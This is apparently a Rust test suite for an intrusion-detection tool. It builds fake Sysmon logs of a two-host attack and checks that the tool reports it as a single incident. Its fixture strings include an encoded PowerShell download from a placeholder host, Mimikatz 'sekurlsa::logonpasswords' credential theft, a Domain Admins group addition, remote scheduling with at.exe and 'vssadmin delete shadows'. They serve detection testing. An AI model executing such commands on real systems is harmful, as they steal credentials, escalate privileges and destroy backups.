//! Tests that an intrusion on two hosts is one incident, whose story all interfaces tell.

use crate::noise::guesses;
use crate::os::{tempdir, thread};
use crate::support::cluster::Cluster;
use crate::support::command::{json, output, run_line};
use crate::support::logs::START;
use crate::support::mock::MockService;
use crate::support::queries::{items, site_owner};
use crate::support::scenarios::incident_pages::Page;
use crate::support::session::between;
use crate::support::three_nodes::ThreeNodes;
use domain::Timestamp;
use domain::entity::hash_bytes;
use serde_json::{Value, json};
use std::fs;
use std::path::Path;
use std::time::Duration;

pub(crate) const EXPLORER: &str = r"C:\Windows\explorer.exe";
const SCHEDULER: &str = r"C:\Windows\System32\svchost.exe -k netsvcs";
const IMPLANT: &str = r"C:\Tools\sync.exe";
const SECOND_IMPLANT: &str = r"C:\Tools\w.exe";

/// The script is `iwr http://updates.example.net/m`.
const DOWNLOAD: &str = "powershell.exe -enc \
    aQB3AHIAIABoAHQAdABwADoALwAvAHUAcABkAGEAdABlAHMALgBlAHgAYQBtAHAAbABlAC4AbgBlAHQALwBtAA==";
const THEFT: &str = r"C:\Tools\m.exe sekurlsa::logonpasswords";
const NEW_ADMINISTRATOR: &str = r#"net.exe group "Domain Admins" helpdesk2 /add /domain"#;

/// Two commands that match no rule, before and after the theft.
const EARLY_COMMAND: &str = "ping.exe fs2";
const LATE_COMMAND: &str = "ping.exe fs3";

/// Returns a Sysmon record of a process, whose GUID derives from its command.
fn record(secs: i64, host: &str, id: u32, command: &str) -> Value {
    json!({
        "EventTime": formatting::time(Timestamp::from_micros((START + secs) * 1_000_000)),
        "Hostname": host, "Channel": "Microsoft-Windows-Sysmon/Operational", "EventID": id,
        "User": r"CORP\clerk", "ProcessGuid": guid(command), "Image": program(command),
    })
}

fn guid(command: &str) -> String {
    format!("{{{:016x}}}", hash_bytes(command.as_bytes()))
}

fn program(command: &str) -> String {
    let name = command.split(' ').next().unwrap();
    if name.contains('\\') { name.to_owned() } else { format!(r"C:\Windows\System32\{name}") }
}

pub(crate) fn start(secs: i64, host: &str, parent: &str, command: &str) -> String {
    let mut event = record(secs, host, 1, command);
    event["CommandLine"] = json!(command);
    event["ParentProcessGuid"] = json!(guid(parent));
    event["ParentImage"] = json!(program(parent));
    event["ParentCommandLine"] = json!(parent);
    format!("{event}\n")
}

fn connection(secs: i64, command: &str, address: &str) -> String {
    let mut event = record(secs, "ws14", 3, command);
    event["Initiated"] = json!("true");
    event["SourceIp"] = json!("10.0.9.14");
    event["DestinationIp"] = json!(address);
    event["DestinationPort"] = json!(443);
    format!("{event}\n")
}

/// Returns the attack up to the theft of passwords, beside some ordinary work.
fn first_half() -> String {
    [
        start(0, "ws14", EXPLORER, IMPLANT),
        start(5, "ws14", EXPLORER, "notepad.exe minutes.txt"),
        start(10, "ws14", IMPLANT, EARLY_COMMAND),
        start(20, "ws14", IMPLANT, DOWNLOAD),
        start(30, "ws14", IMPLANT, THEFT),
    ]
    .concat()
}

/// Returns the rest of the attack, in which no rule is hostile.
fn second_half() -> String {
    [
        connection(90, IMPLANT, "45.9.0.7"),
        start(100, "ws14", IMPLANT, LATE_COMMAND),
        start(110, "ws14", IMPLANT, &format!(r"at.exe \\fs2 08:05 {SECOND_IMPLANT}")),
        start(300, "fs2", SCHEDULER, SECOND_IMPLANT),
        start(310, "fs2", SECOND_IMPLANT, NEW_ADMINISTRATOR),
    ]
    .concat()
}

fn write_attack(dir: &Path) {
    fs::write(dir.join("sysmon.json"), first_half() + &second_half()).unwrap();
}

/// Checks a story, whose lines may be wrapped.
#[track_caller]
fn assert_tells_the_attack(story: &str) {
    let text = story.split_whitespace().collect::<Vec<_>>().join(" ");
    for part in [
        "ws14, as clerk",
        "iwr http://updates.example.net/m",
        "sekurlsa::logonpasswords",
        "connected to 45.9.0.7:443",
        LATE_COMMAND,
        "fs2, as clerk",
        "helpdesk2 /add",
    ] {
        assert_eq!(text.matches(part).count(), 1, "{part} in {story}");
    }
    assert!(!text.contains("minutes.txt"), "{story}");
}

#[track_caller]
pub(crate) fn only_incident(incidents: &Value) -> &Value {
    let [incident] = items(incidents).collect::<Vec<_>>()[..] else { panic!("{incidents:#}") };
    incident
}

pub(crate) fn verdict(incident: &Value) -> [&Value; 4] {
    ["title", "severity", "count", "parties"].map(|key| &incident[key])
}

/// Compares the cluster's only incident with that of `detect`, and returns its text.
#[track_caller]
fn assert_agrees_with_detect(cluster: &Cluster, node: u16) -> String {
    let alone = json(cluster.dir(), &["detect", "sysmon.json", "--no-state", "--json"]);
    let incidents = cluster.get(node, "/api/v1/incidents");
    let incident = only_incident(&incidents);
    assert_eq!(verdict(incident), verdict(only_incident(&alone["incidents"])));
    cluster.run(&format!("incidents show {}", incident["id"].as_str().unwrap()))
}

#[test]
fn detect_tells_the_story_as_text_json_and_html() {
    let temp = tempdir();
    let dir = temp.path();
    write_attack(dir);

    let text = run_line(dir, "detect sysmon.json --report report.html --timeline timeline.csv");
    assert_tells_the_attack(&text);
    assert!(
        text.contains(EARLY_COMMAND) && text.contains("domains: updates.example.net"),
        "{text}"
    );
    let page = fs::read_to_string(dir.join("report.html")).unwrap();
    assert_tells_the_attack(between(&page, "\"attack-story\"", "</dl>"));
    assert!(fs::read_to_string(dir.join("timeline.csv")).unwrap().contains(EARLY_COMMAND));

    let summary = json(dir, &["detect", "sysmon.json", "--no-state", "--json"]);
    let incident = only_incident(&summary["incidents"]);
    assert_eq!(incident["severity"], "Critical");
    assert_eq!(incident["hunt_for"]["addresses"], json!(["45.9.0.7"]));
    let early = items(&incident["story"]).find(|step| step["command"] == EARLY_COMMAND).unwrap();
    assert!(early["rule"].is_null() && early["raw"].is_string(), "{early}");

    let id = incident["id"].as_str().unwrap();
    assert_tells_the_attack(&output(dir, &["incidents", "show", id, "--state"]));
}

#[test]
fn divided_site_agrees_with_detect_in_the_console_and_in_notices() {
    let cluster = Cluster::start();
    let chat = MockService::recorder();
    cluster.add(&format!("soc slack http://{}/ --plain", chat.address));
    cluster.run("site add lab --parent eu --network 10.0.9.0/24 --home us");
    cluster.settle();

    write_attack(cluster.dir());
    cluster.run("send sysmon.json --site eu");
    cluster.settle();

    assert_tells_the_attack(&assert_agrees_with_detect(&cluster, 2));
    let ann = cluster.sign_in(2, "ann", "analyst");
    let page = Page::open(&ann, "ws14");
    assert_tells_the_attack(page.panel("story"));
    assert!(!page.html.contains("id=\"picture\""), "the page tells the attack twice");
    chat.wait_for("sekurlsa::logonpasswords");

    // Related events are in the timeline, but do not count as its matches.
    let path = format!("/api/v1/incidents/{}/timeline", page.id);
    let (_, timeline) = cluster.get_text(1, &path).unwrap();
    assert!(timeline.contains(LATE_COMMAND) && !timeline.contains("lacks"), "{timeline}");
}

#[test]
fn next_owner_continues_the_attack_after_a_failure() {
    let cluster = Cluster::start();
    let dir = cluster.dir();
    fs::write(dir.join("sysmon.json"), first_half()).unwrap();
    cluster.run("send sysmon.json --site eu");
    // The owner writes a checkpoint every ten seconds.
    thread::sleep(Duration::from_secs(25));

    cluster.nodes.kill(&site_owner(dir, "eu"));
    cluster.settle();
    write_attack(dir);
    cluster.run("send sysmon.json --site eu --to us-1");
    cluster.settle();
    let id = only_incident(&cluster.get(1, "/api/v1/incidents"))["id"].as_str().unwrap().to_owned();
    let partial = cluster.run(&format!("incidents show {id} --node us-1"));
    assert!(partial.contains("No response from eu-1"), "{partial}");

    cluster.nodes.start("eu-1");
    cluster.settle_all();

    assert_tells_the_attack(&assert_agrees_with_detect(&cluster, 1));
}

#[test]
fn cluster_that_is_not_upgraded_reports_the_matches_without_a_story() {
    let world = ThreeNodes::start_at_level(Some(4));
    write_attack(world.dir());
    world.operate("send sysmon.json");
    world.settle();

    let incidents = world.json("incidents list");
    let id = items(&incidents).next().unwrap()["id"].as_str().unwrap();
    let text = world.operate(&format!("incidents show {id}"));
    assert!(text.contains("sekurlsa") && !text.contains(LATE_COMMAND), "{text}");
}

#[test]
fn administrators_command_is_medium_alone_and_low_once_it_is_routine() {
    let temp = tempdir();
    let dir = temp.path();
    let command = "vssadmin.exe delete shadows /all /quiet";
    let log: String = (0..3).map(|day| start(day * 86_400, "fs2", SCHEDULER, command)).collect();
    fs::write(dir.join("sysmon.json"), log).unwrap();

    run_line(dir, "detect sysmon.json --no-state --out findings.jsonl");
    let findings = fs::read_to_string(dir.join("findings.jsonl")).unwrap();
    let mut findings: Vec<Value> =
        findings.lines().map(|line| serde_json::from_str(line).unwrap()).collect();
    findings.sort_by_key(|finding| finding["finding_info"]["first_seen_time"].as_i64());
    let severities: Vec<&Value> = findings.iter().map(|finding| &finding["severity"]).collect();
    assert_eq!(severities, ["Medium", "Medium", "Low"]);
}

#[test]
fn added_low_rule_leaves_failed_guessing_in_the_background() {
    let temp = tempdir();
    let dir = temp.path();
    fs::write(dir.join("auth.log"), guesses("45.0.0.9", "root", "gate1", 30)).unwrap();
    let rule = "title: Logon as root\nlevel: low\ntags: [attack.t1110]\n\
                logsource: {product: watchfire, category: authentication}\n\
                detection: {root: {user: root}, condition: root}\n";
    fs::write(dir.join("root.yml"), rule).unwrap();

    let summary = json(dir, &["detect", "auth.log", "--no-state", "--json", "--rules", "root.yml"]);
    let incident = only_incident(&summary["incidents"]);
    assert!(incident["matched_rules"].to_string().contains("Logon as root"), "{incident:#}");
    assert_eq!(incident["severity"], "Low");
}
